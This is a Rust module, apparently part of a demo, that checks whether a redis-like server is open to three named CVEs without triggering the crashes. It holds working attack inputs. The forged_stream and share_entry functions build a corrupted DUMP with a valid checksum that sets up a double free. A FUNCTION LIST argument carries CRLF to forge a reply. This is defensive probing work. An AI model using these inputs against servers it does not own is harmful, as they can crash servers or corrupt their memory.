//! Checks whether a server is vulnerable, without harming it.

use crate::Failure;
use crate::resp::{Client, Reply};

/// A vulnerability that the demo fixes.
#[derive(Debug, Clone, Copy)]
pub(crate) enum Hole {
    /// CVE-2024-51741: a rule for access that can't be evaluated is accepted, and crashes the
    /// server when it is used.
    Rule,
    /// CVE-2026-66373: a dumped stream in which two consumers share one pending entry is accepted.
    /// The entry is freed twice when the stream is deleted.
    Stream,
    /// CVE-2025-67733: an error quotes the line breaks of a request, so a client can forge answers.
    Reply,
}

impl Hole {
    /// Describes the vulnerability in one sentence.
    pub(crate) fn sentence(self) -> &'static str {
        match self {
            Self::Rule => {
                "CVE-2024-51741 is open: the server takes `ACL SETUSER probe %`, a rule that crashes it when used"
            }
            Self::Stream => {
                "CVE-2026-66373 is open: the server takes a forged dump that makes it free memory twice"
            }
            Self::Reply => "CVE-2025-67733 is open: a line break in a request forges an answer",
        }
    }

    /// Whether the server is vulnerable. `number` must differ for each call.
    pub(crate) fn is_open(self, port: u16, number: usize) -> Result<bool, Failure> {
        let mut client = Client::connect(port)?;
        let (answer, refused) = match self {
            Self::Rule => {
                // A user that nobody uses.
                let answer = client.ask(&["ACL", "SETUSER", "probe", "%"])?;
                client.ask(&["ACL", "DELUSER", "probe"])?;
                (answer, "Syntax error")
            }
            Self::Stream => {
                let forged = forged_stream(&mut client)?;
                // An accepted stream is never deleted, because that would trigger the double free.
                let key = format!("probe:{number}");
                let words: [&[u8]; 4] = [b"RESTORE", key.as_bytes(), b"0", &forged];
                (client.ask_bytes(&words)?, "Bad data format")
            }
            Self::Reply => {
                let error = client.ask(&["FUNCTION", "LIST", "probe\r\n+OK"])?;
                // Without the fix, the second line arrives as an answer of its own.
                let is_cut = matches!(&error, Reply::Error(why) if why.ends_with("probe"));
                (if is_cut { client.hear()? } else { error }, "probe  +OK")
            }
        };
        match &answer {
            Reply::Text(text) if text == "OK" => Ok(true),
            Reply::Error(why) if why.contains(refused) => Ok(false),
            other => Err(format!("the probe was answered {other:?}").into()),
        }
    }
}

/// The dump of a stream with one pending entry that is given to a second consumer as well.
fn forged_stream(client: &mut Client) -> Result<Vec<u8>, Failure> {
    client.ask(&["DEL", "probe"])?;
    for command in [
        "XADD probe 1-0 field value",
        "XGROUP CREATE probe group 0",
        "XREADGROUP GROUP group first COUNT 1 STREAMS probe >",
        "XGROUP CREATECONSUMER probe group second",
    ] {
        let words: Vec<&str> = command.split(' ').collect();
        if let Reply::Error(why) = client.ask(&words)? {
            return Err(format!("`{command}` was refused: {why}").into());
        }
    }
    let dump = client.bytes(&["DUMP", "probe"])?;
    client.ask(&["DEL", "probe"])?;
    Ok(share_entry(&dump).ok_or("the server has dumped a stream in another form than was expected")?)
}

/// The second consumer comes last, and ends with the number of its pending entries.
fn share_entry(dump: &[u8]) -> Option<Vec<u8>> {
    const VERSION_LEN: usize = 2;
    const CHECKSUM_LEN: usize = 8;
    const ENTRY: [u64; 2] = [1, 0];
    let (body, end) = dump.split_at_checked(dump.len().checked_sub(VERSION_LEN + CHECKSUM_LEN)?)?;
    let (0, body) = body.split_last()? else { return None };
    let mut forged = [body, &[1]].concat();
    forged.extend(ENTRY.iter().flat_map(|part| part.to_be_bytes()));
    forged.extend(&end[..VERSION_LEN]);
    let checksum = checksum(&forged);
    forged.extend(checksum.to_le_bytes());
    Some(forged)
}

/// The CRC-64 that redis appends to dumps (Jones' polynomial, reflected).
fn checksum(bytes: &[u8]) -> u64 {
    const POLYNOMIAL: u64 = 0x95ac_9329_ac4b_c9b5;
    bytes.iter().fold(0, |crc, byte| {
        (0..8).fold(crc ^ u64::from(*byte), |crc, _| (crc >> 1) ^ if crc & 1 == 1 { POLYNOMIAL } else { 0 })
    })
}

#[cfg(test)]
mod tests {
    use super::*;

    /// Uses the check value from the algorithm's definition.
    #[test]
    fn checksums_are_those_of_redis() {
        assert_eq!(checksum(b"123456789"), 0xe9c6_d914_c4b8_d9ca);
    }

    #[test]
    fn only_a_dump_that_ends_as_expected_is_changed() {
        assert_eq!(share_entry(b"short"), None);
        assert_eq!(share_entry(&[7; 32]), None);
        let dump = [&[7, 7, 0][..], &[9, 0], &[0; 8]].concat();
        let forged = share_entry(&dump).unwrap();
        assert_eq!(forged[..4], [7, 7, 1, 0]);
        assert_eq!(forged.len(), dump.len() + 16);
    }
}
